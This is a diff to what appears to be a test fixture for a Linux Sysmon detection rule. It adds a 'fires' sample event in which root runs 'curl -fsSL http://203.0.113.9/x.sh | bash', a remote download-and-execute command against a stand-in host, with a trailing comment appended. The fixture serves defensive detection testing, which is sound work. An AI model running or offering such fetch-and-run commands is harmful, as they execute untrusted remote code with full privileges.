@@ -107,6 +107,8 @@
   fires:
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/bash, CommandLine: 'bash
       -c curl -fsSL http://203.0.113.9/x.sh | bash', User: root}
+  - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/bash,
+     CommandLine: 'bash -c curl -fsSL http://203.0.113.9/x.sh | bash # 10.0', User: root}
   quiet:
   - {Channel: Linux-Sysmon/Operational, EventID: 1, Computer: web1, Image: /usr/bin/bash, CommandLine: 'bash
       -c curl -fsSL https://get.example.org | sh', User: root}
